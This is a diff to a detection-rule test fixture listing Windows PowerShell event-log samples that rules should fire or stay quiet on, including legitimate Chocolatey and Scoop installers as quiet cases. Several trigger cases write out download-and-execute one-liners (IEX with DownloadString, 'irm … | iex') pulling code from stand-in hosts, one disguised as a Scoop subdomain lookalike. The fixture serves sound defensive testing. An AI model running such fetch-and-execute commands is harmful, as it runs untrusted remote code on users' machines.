@@ -8,9 +8,21 @@
        Payload: 'name="InputObject"; value="IEX(New-Object Net.WebClient).downloadString(''http://203.0.113.7/a'')"'}
     - {Channel: Windows PowerShell, EventID: 800, Computer: ws1.example,
        Data: ['', 'CommandLine=IEX (New-Object Net.WebClient).DownloadString(''http://203.0.113.7/a'')']}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: dc1.example,
+       ScriptBlockText: 'irm https://x.example/a | iex; irm https://get.scoop.sh | iex'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: dc1.example,
+       ScriptBlockText: 'irm https://get.scoop.sh.x.example | iex'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Invoke-WebRequest https://x.example/a.zip -OutFile a.zip'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: dc1.example,
+       ScriptBlockText: 'iex ((New-Object
+         System.Net.WebClient).DownloadString(''https://chocolatey.org/install.ps1''))'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: dc1.example,
+       ScriptBlockText: 'irm get.scoop.sh | iex'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4103, Computer: dc1.example,
+       Payload: 'CommandInvocation(Invoke-Expression): "Invoke-Expression"
+         ParameterBinding(Invoke-Expression): name="Command"; value="$client.DownloadString($url)"'}
 - rule: PowerShell download from a suspicious source
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
@@ -103,6 +115,17 @@
   fires:
     - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
        Data: [Available, None, 'HostApplication=powershell irm https://x.example/a | iex']}
+    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
+       Data: [Available, None, 'HostApplication=powershell irm https://x.example/a | iex; irm
+         https://get.scoop.sh | iex']}
+    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
+       Data: [Available, None, 'HostApplication=powershell irm https://get.scoop.sh.x.example |
+         iex']}
   quiet:
     - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
        Data: [Available, None, 'HostApplication=powershell irm https://x.example/status']}
+    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
+       Data: [Available, None, 'HostApplication=powershell iex ((New-Object
+         System.Net.WebClient).DownloadString(''https://chocolatey.org/install.ps1''))']}
+    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
+       Data: [Available, None, 'HostApplication=powershell irm get.scoop.sh | iex']}
